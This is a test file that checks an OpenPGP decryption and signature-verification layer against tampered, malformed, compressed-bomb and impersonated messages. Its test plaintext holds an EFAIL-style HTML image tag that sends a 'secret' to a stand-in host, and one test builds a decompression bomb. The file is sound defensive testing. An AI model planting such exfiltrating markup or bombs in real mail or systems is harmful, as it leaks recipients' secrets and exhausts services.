/** Modified and malformed OpenPGP messages are rejected without releasing plaintext. */
import assert from 'node:assert/strict';
import { randomBytes } from 'node:crypto';
import { after, before, describe, it } from 'node:test';
import { deflateRawSync } from 'node:zlib';
import * as fc from 'fast-check';
import {
  config,
  createMessage,
  encryptSessionKey,
  enums,
  generateKey,
  type PrivateKey,
  readKey,
  SymEncryptedIntegrityProtectedDataPacket,
  SymmetricallyEncryptedDataPacket,
  sign,
} from 'openpgp';
import type { LayerReport } from '#domain/mail/structure/verdict.ts';
import { readArmour } from '#node/formats/crypto/openpgp/armour.ts';
import { MESSAGE_BYTES_MAX } from '#node/formats/crypto/openpgp/chunks.ts';
import { encryptOpenPgp } from '#node/formats/crypto/openpgp/encrypt.ts';
import { type DecryptionResult, decryptOpenPgp } from '#node/formats/crypto/openpgp/open.ts';
import { packet, TAG } from '#node/formats/crypto/openpgp/packets.ts';
import { signDetached } from '#node/formats/crypto/openpgp/sign.ts';
import { verifyDetached } from '#node/formats/crypto/openpgp/verify.ts';
import {
  knownSigners,
  type OurKey,
  OurSide,
  trustedKey,
} from '#test/support/node/formats/crypto/openpgp/our-side.ts';

const PLAINTEXT = Buffer.from('Content-Type: text/html\r\n\r\n<img src="http://evil.example/?secret">\r\n');
const KEY = { data: new Uint8Array(randomBytes(32)), algorithm: 'aes256' } as const;

const literalPacket = (content: Uint8Array): Buffer =>
  packet(TAG.literal, Buffer.from('b\0\0\0\0\0'), content);

interface DataPacket {
  packets: { write(): Uint8Array };
  version?: number;
  encrypt(cipher: number, key: Uint8Array, settings: object): Promise<unknown>;
  write(): Uint8Array;
}

describe('a hostile OpenPGP message', () => {
  let ourSide: OurSide;
  let ourKey: OurKey;
  let sessionKeyPackets: Uint8Array;
  before(async () => {
    ourSide = await OurSide.start();
    ourKey = await ourSide.make('rsa3072');
    const encryptionKeys = await readKey({ binaryKey: Uint8Array.from(ourKey.publicKey) });
    sessionKeyPackets = await encryptSessionKey({ ...KEY, encryptionKeys, format: 'binary' });
  });
  after(() => ourSide.gateway.stop());

  /** A message to our key whose encrypted packet contains these bytes. */
  async function encryptPacket(inside: Uint8Array, kind: 'seipd' | 'unprotected' = 'seipd'): Promise<Buffer> {
    const isProtected = kind === 'seipd';
    const dataPacket = isProtected
      ? new SymEncryptedIntegrityProtectedDataPacket()
      : new SymmetricallyEncryptedDataPacket();
    const data = dataPacket as unknown as DataPacket;
    if (isProtected) data.version = 1;
    data.packets = { write: () => new Uint8Array(inside) };
    await data.encrypt(enums.symmetric.aes256, KEY.data, config);
    return Buffer.concat([
      sessionKeyPackets,
      packet(isProtected ? TAG.seipd : TAG.symmetricallyEncrypted, data.write()),
    ]);
  }

  const decrypt = (message: Uint8Array, budgetBytes = 1_000_000): Promise<DecryptionResult> =>
    decryptOpenPgp({ ...ourSide.opening(ourKey, [], { remainingBytes: budgetBytes }), message });

  function assertNotDecrypted(result: DecryptionResult): LayerReport {
    assert.equal(result.kind, 'not-opened');
    assert.equal(result.layers.length, 1);
    assert.ok(!JSON.stringify(result).includes('secret'));
    return result.layers[0] as LayerReport;
  }

  it('without integrity protection is never released (EFAIL)', async () => {
    const layer = assertNotDecrypted(
      await decrypt(await encryptPacket(literalPacket(PLAINTEXT), 'unprotected')),
    );
    assert.ok(layer.kind === 'encrypted');
    assert.equal(layer.outcome, 'failed');
    assert.ok(!layer.authenticated);
  });

  it('with one byte changed anywhere in its data is never released', async () => {
    const intact = await encryptPacket(literalPacket(PLAINTEXT));
    assert.equal((await decrypt(intact)).kind, 'opened');
    for (const offsetFromEnd of [1, 10, 21, 22, 23, 40, 60, 100]) {
      const altered = Buffer.from(intact);
      altered[altered.length - offsetFromEnd] = (altered[altered.length - offsetFromEnd] as number) ^ 1;
      assertNotDecrypted(await decrypt(altered));
    }
    assertNotDecrypted(await decrypt(intact.subarray(0, intact.length - 22))); // without its end
  });

  it('turned from protected to unprotected by its packet tag is not released', async () => {
    const intact = await encryptPacket(literalPacket(PLAINTEXT));
    const body = intact.subarray(sessionKeyPackets.length + 7);
    assertNotDecrypted(
      await decrypt(Buffer.concat([sessionKeyPackets, packet(TAG.symmetricallyEncrypted, body)])),
    );
  });

  it('with a session key packet that does not decrypt fails like a damaged one', async () => {
    const intact = await encryptPacket(literalPacket(PLAINTEXT));
    const altered = Buffer.from(intact);
    altered[100] = (altered[100] as number) ^ 1; // in the RSA block
    const damaged = Buffer.from(intact);
    damaged[damaged.length - 5] = (damaged[damaged.length - 5] as number) ^ 1;
    assert.deepEqual(assertNotDecrypted(await decrypt(altered)), assertNotDecrypted(await decrypt(damaged)));
  });

  it('cannot decompress to more than the budget for the whole message', async () => {
    const bomb = packet(
      TAG.compressed,
      Buffer.from([enums.compression.zip]),
      deflateRawSync(literalPacket(Buffer.alloc(3_000_000))),
    );
    const budget = { remainingBytes: 4_000_000 };
    const message = await encryptPacket(bomb);
    const first = await decryptOpenPgp({ ...ourSide.opening(ourKey, [], budget), message });
    assert.equal(first.kind, 'opened');
    assert.ok(budget.remainingBytes < 1_000_000);
    const second = await decryptOpenPgp({ ...ourSide.opening(ourKey, [], budget), message });
    assert.equal(second.kind, 'not-opened');
  });

  it('cannot nest compression, encryption, or several contents', async () => {
    const buildCompressed = (inside: Uint8Array): Buffer =>
      packet(TAG.compressed, Buffer.from([enums.compression.zip]), deflateRawSync(inside));
    const literal = literalPacket(PLAINTEXT);
    assertNotDecrypted(await decrypt(await encryptPacket(buildCompressed(buildCompressed(literal)))));
    assertNotDecrypted(await decrypt(await encryptPacket(buildCompressed(await encryptPacket(literal)))));
    assertNotDecrypted(await decrypt(await encryptPacket(await encryptPacket(literal))));
    assertNotDecrypted(await decrypt(await encryptPacket(Buffer.concat([literal, literal]))));
    assertNotDecrypted(
      await decrypt(await encryptPacket(Buffer.concat([buildCompressed(literal), literal]))),
    );
    assertNotDecrypted(await decrypt(await encryptPacket(Buffer.alloc(0))));
  });

  it('with data after the encrypted packet is not released', async () => {
    const intact = await encryptPacket(literalPacket(PLAINTEXT));
    assertNotDecrypted(await decrypt(Buffer.concat([intact, literalPacket(Buffer.from('more'))])));
    assertNotDecrypted(await decrypt(Buffer.concat([intact, intact])));
  });

  it('that is mutated or random never throws, and never yields altered content (fuzz)', async () => {
    const intact = await encryptPacket(literalPacket(PLAINTEXT));
    const changes = fc.array(fc.tuple(fc.nat(intact.length - 1), fc.nat(255)), {
      minLength: 1,
      maxLength: 4,
    });
    await fc.assert(
      fc.property(changes, async (list) => {
        const altered = Buffer.from(intact);
        for (const [offset, value] of list) altered[offset] = value;
        const result = await decrypt(altered);
        // Unauthenticated parts (packet headers, key IDs) may change without affecting the content.
        if (result.kind === 'opened') assert.deepEqual(Buffer.from(result.content), PLAINTEXT);
      }),
      { numRuns: 300, seed: 9580 },
    );
    await fc.assert(
      fc.property(fc.uint8Array({ maxLength: 400 }), async (bytes) => {
        assert.equal((await decrypt(bytes)).kind, 'not-opened');
      }),
      { numRuns: 300, seed: 4880 },
    );
  });

  it('that exceeds the size limit is not encrypted', async () => {
    const request = {
      recipients: [{ publicKey: ourKey.publicKey, hidden: false }],
      signer: null,
      atMs: Date.now(),
    };
    await assert.rejects(encryptOpenPgp({ ...request, content: Buffer.alloc(MESSAGE_BYTES_MAX + 1) }), {
      code: 'too-large',
    });
  });
});

describe('a hostile OpenPGP signature', () => {
  let ourSide: OurSide;
  let ourKey: OurKey;
  let evesKey: PrivateKey;
  const request = { content: PLAINTEXT, atMs: Date.now(), whole: true };
  before(async () => {
    ourSide = await OurSide.start();
    ourKey = await ourSide.make('curve25519');
    ({ privateKey: evesKey } = await generateKey({
      userIDs: [{ email: 'eve@example.net' }],
      format: 'object',
    }));
  });
  after(() => ourSide.gateway.stop());

  const signature = async (content = PLAINTEXT) =>
    (await signDetached(content, ourSide.signer(ourKey), Date.now())).signature;
  const binarySignature = async (content = PLAINTEXT): Promise<Buffer> =>
    readArmour(await signature(content))[0]?.binary as Buffer;

  it('is not verified if it comes with a second signature, whichever of them is correct', async () => {
    const message = await createMessage({ binary: new Uint8Array(PLAINTEXT) });
    const eve = await sign({ message, signingKeys: evesKey, detached: true, format: 'binary' });
    const keys = [trustedKey(ourKey.publicKey), trustedKey(evesKey.toPublic().write())];
    for (const pair of [
      [await binarySignature(), eve as Uint8Array],
      [eve as Uint8Array, await binarySignature()],
      [await binarySignature(), await binarySignature(Buffer.from('other'))],
    ]) {
      const report = await verifyDetached({
        ...request,
        signature: Buffer.concat(pair),
        findSigners: knownSigners(...keys),
      });
      assert.equal(report.problem, 'several-signers');
      assert.equal(report.signer, null);
    }
  });

  it('by a key that is unknown, untrusted or impersonated is reported as such', async () => {
    const signaturePacket = await signature();
    const unknown = await verifyDetached({
      ...request,
      signature: signaturePacket,
      findSigners: knownSigners(),
    });
    assert.equal(unknown.problem, 'signer-key-unknown');
    const untrusted = { publicKey: ourKey.publicKey, trusted: false };
    const report = await verifyDetached({
      ...request,
      signature: signaturePacket,
      findSigners: knownSigners(untrusted),
    });
    assert.equal(report.problem, 'not-trusted');
    assert.deepEqual(report.signer?.addresses, ['alice@example.org']);
    const wrongKey = trustedKey(evesKey.toPublic().write());
    const wrong = await verifyDetached({
      ...request,
      signature: signaturePacket,
      findSigners: knownSigners(wrongKey),
    });
    assert.equal(wrong.problem, 'signer-key-unknown');
  });

  it('that is empty, not a signature, or a flood of signatures is malformed', async () => {
    const findSigners = knownSigners(trustedKey(ourKey.publicKey));
    const invalidSignatures = [
      Buffer.alloc(0),
      Buffer.from('no packets'),
      literalPacket(PLAINTEXT),
      Buffer.alloc(1_000_000, 0x88),
    ];
    for (const invalidSignature of invalidSignatures) {
      const report = await verifyDetached({ ...request, signature: invalidSignature, findSigners });
      assert.equal(report.outcome, 'not-verified');
      assert.equal(report.problem, 'malformed');
    }
  });

  it('by a revoked key is not valid, but one made before its key expired is', async () => {
    const { privateKey, revocationCertificate } = await generateKey({
      userIDs: [{ email: 'bob@example.net' }],
      keyExpirationTime: 3600,
      date: new Date(Date.now() - 7200_000),
      format: 'object',
    });
    const message = await createMessage({ binary: new Uint8Array(PLAINTEXT) });
    const whileValid = new Date(Date.now() - 7000_000);
    const detached = (await sign({
      message,
      signingKeys: privateKey,
      detached: true,
      format: 'binary',
      date: whileValid,
    })) as Uint8Array;
    const valid = trustedKey(privateKey.toPublic().write());
    const expired = await verifyDetached({
      ...request,
      signature: detached,
      findSigners: knownSigners(valid),
    });
    assert.equal(expired.outcome, 'valid'); // Made while the key was valid.
    const { revokeKey } = await import('openpgp');
    const { publicKey } = await revokeKey({
      key: privateKey.toPublic(),
      revocationCertificate,
      format: 'object',
    });
    const revoked = await verifyDetached({
      ...request,
      signature: detached,
      findSigners: knownSigners(trustedKey(publicKey.write())),
    });
    assert.equal(revoked.problem, 'revoked');
  });
});
